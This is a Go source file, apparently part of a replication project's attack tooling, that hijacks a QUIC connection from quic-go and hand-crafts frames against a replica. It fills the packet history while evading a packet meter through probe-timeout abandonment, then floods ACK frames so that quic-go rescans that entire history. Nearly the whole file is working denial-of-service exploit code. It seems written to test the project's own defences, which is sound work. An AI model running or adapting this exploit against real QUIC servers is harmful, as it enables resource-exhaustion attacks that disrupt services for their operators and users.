package process

import (
	"bytes"
	"net"
	"sync/atomic"
	"time"

	"github.com/quic-go/quic-go/quicvarint"
	"golang.org/x/net/ipv4"

	"github.com/epaxos/epaxos/internal/wire"
)

// A probe timeout makes quic-go give up packets without an event, and it ignores their acknowledgements. The attack in
// this file uses these to make internal/framemeter forget the packets that quic-go keeps.

// takenSocket stops giving packets to quic-go once it is taken.
type takenSocket struct {
	*net.UDPConn
	taken atomic.Bool
}

func (s *takenSocket) ReadFrom(p []byte) (int, net.Addr, error) {
	n, from, err := s.UDPConn.ReadFrom(p)
	if s.taken.Load() {
		select {}
	}
	return n, from, err
}

// manualConn is a connection whose packets we read and write ourselves.
type manualConn struct {
	*tappedConn
	socket    *net.UDPConn
	buffer    []byte
	closed    bool
	highest   uint64   // of the replica's packets
	lastPing  uint64   // the last one with a PING frame
	abandoned uint64   // the last one that a probe timeout has given up
	ackOnly   []uint64 // the oldest ones with only an ACK frame
}

func (a *attacker) dialManual(addr string) *manualConn {
	socket := &takenSocket{UDPConn: orExit(listenNear(addr, attackerIP))}
	c := &tappedConn{PacketConn: socket, remote: orExit(net.ResolveUDPAddr("udp", addr))}
	if c.dial(a.profile.TLS) != nil {
		c.Close()
		a.failed.Add(1)
		time.Sleep(time.Second)
		return nil
	}
	a.connects.Add(1)
	for range 15 { // until the search for the MTU has ended
		(&rawConn{stream: c.stream}).send(wire.ClientRequest{Kind: wire.RequestPing})
		time.Sleep(150 * time.Millisecond)
	}
	c.muted.Store(true)
	socket.taken.Store(true)
	c.quic.CloseWithError(0, "")
	socket.SetReadDeadline(time.Now())
	time.Sleep(20 * time.Millisecond)
	ipv4.NewConn(socket.UDPConn).SetTOS(3) // the replica acknowledges a congestion mark at once
	m := &manualConn{tappedConn: c, socket: socket.UDPConn, buffer: make([]byte, 1500)}
	// NEW_CONNECTION_ID retires all our other IDs. The replica would otherwise do this later, and need a real ACK.
	m.sendFrames(append([]byte{0x18, 50, 50, connIDBytes}, randomKey(20 + connIDBytes)[4:]...)...)
	m.sendFrames(0x05, 0, 0) // STOP_SENDING, for the same reason: the replica repeats its hello when it gets slow
	for began := time.Now(); time.Since(began) < 300*time.Millisecond; {
		if number, frames := m.next(100 * time.Millisecond); len(afterAck(frames)) > 0 {
			m.sendFrames(ackOf(number)...)
		}
	}
	return m
}

// next returns the next packet of the replica, or no frames after a timeout.
func (c *manualConn) next(timeout time.Duration) (number uint64, frames []byte) {
	c.socket.SetReadDeadline(time.Now().Add(timeout))
	n, err := c.socket.Read(c.buffer)
	if err != nil || n < 22 {
		return 0, nil
	}
	keys := c.in
	if number, frames = keys.open(c.buffer[:n]); frames == nil {
		return 0, nil
	}
	if c.in = keys; c.in.phase != c.out.phase {
		c.out.update()
	}
	c.highest = max(c.highest, number)
	return number, frames
}

// afterAck returns the frames that follow the ACK frame of a packet.
func afterAck(frames []byte) []byte {
	if frames = bytes.TrimLeft(frames, "\x00"); len(frames) == 0 || frames[0]&^1 != ackFrame {
		return frames
	}
	kind, rest := frames[0], frames[1:]
	number := func() uint64 {
		n, size, _ := quicvarint.Parse(rest)
		rest = rest[size:]
		return n
	}
	number()
	number()
	for range 1 + 2*number() + 3*uint64(kind&1) {
		number()
	}
	return bytes.TrimLeft(rest, "\x00")
}

// step handles one packet. It reports whether there was one, and whether it was the second probe of a timeout.
func (c *manualConn) step(timeout time.Duration) (received, probed bool) {
	number, frames := c.next(timeout)
	switch rest := afterAck(frames); {
	case frames == nil:
		return false, false
	case len(rest) == 0:
		if len(c.ackOnly) < 2000 {
			c.ackOnly = append(c.ackOnly, number)
		}
	case rest[0] == 0x1c || rest[0] == 0x1d:
		c.closed = true // CONNECTION_CLOSE
	case len(frames) > 200 || rest[0] != pingFrame: // an MTU probe, or something that would be repeated
		c.sendFrames(ackOf(number)...)
		c.ackOnly = nil
	default:
		if probed = c.lastPing == number-1 && len(bytes.Trim(frames, "\x00")) == 1; probed {
			c.abandoned = number - 1
			frames := ackOf(c.abandoned) // only the meter reacts to this
			if len(c.ackOnly) > 0 {
				frames, c.ackOnly = append(frames, ackOf(c.ackOnly[0])...), c.ackOnly[1:] // resets the backoff
			}
			c.sendFrames(frames...)
		}
		c.lastPing = number
	}
	return true, probed
}

// growing limits the connections that grow at the same time.
var growing = make(chan struct{}, 24)

// grow makes the replica send packets up to a number, in rounds that are too short for the meter.
func (c *manualConn) grow(a *attacker, upTo uint64) bool {
	for c.highest < upTo && !c.closed {
		for waiting := true; waiting && !c.closed; {
			select {
			case growing <- struct{}{}:
				waiting = false
			case <-time.After(time.Second):
				c.sendFrames(pingFrame)
			}
		}
		if c.closed {
			break
		}
		for received := true; received; received, _ = c.step(100 * time.Microsecond) {
		}
		before := c.highest
		for range 450 {
			c.sendFrames(pingFrame)
			if received, _ := c.step(time.Second); !received || c.closed {
				break
			}
		}
		<-growing
		a.applied.Add(int64(c.highest - before))
		for probed := false; !probed && !c.closed; {
			var received bool
			if received, probed = c.step(2 * time.Second); !received {
				c.closed = c.highest == before
				break
			}
		}
	}
	if c.closed {
		a.failed.Add(1)
	}
	return !c.closed
}

// scanHiddenHistory sends ACK frames that each make quic-go scan the whole history, at the lowest cost in the meter.
func (a *attacker) scanHiddenHistory(addr string) {
	scansBegin := time.Now().Add(30 * time.Second) // all connections need this long to grow their histories
	c := a.dialManual(addr)
	if c == nil {
		return
	}
	defer c.Close()
	if !c.grow(a, 6000) {
		return
	}
	for ; time.Now().Before(scansBegin); time.Sleep(200 * time.Millisecond) {
		c.sendFrames(pingFrame)
	}
	ack := append(quicvarint.Append([]byte{ackFrame}, c.abandoned), 0, 1, 0)
	ack = append(quicvarint.Append(ack, c.abandoned-2), 0) // also packet 0
	for range time.Tick(10 * time.Millisecond) {
		c.sendFrames(bytes.Repeat(ack, 4)...)
	}
}
